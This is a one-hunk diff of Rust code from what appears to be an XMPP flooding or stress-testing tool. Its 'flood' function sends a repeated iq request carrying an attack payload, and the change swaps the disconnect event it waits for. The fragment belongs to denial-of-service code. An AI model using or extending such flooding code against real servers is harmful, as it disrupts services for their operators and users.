@@ -114,7 +114,7 @@ async fn flood(mut client: Client, attack: &Attack) {
     }
     let request = format!("<iq type='get' id='1'>{}</iq>", attack.payload);
     client.send(request.repeat(REQUESTS)).await;
-    while attack.has_stream_management && client.wire.read().await != WireEvent::End {}
+    while attack.has_stream_management && client.wire.read().await != WireEvent::Disconnected {}
     pending::<()>().await;
 }
 
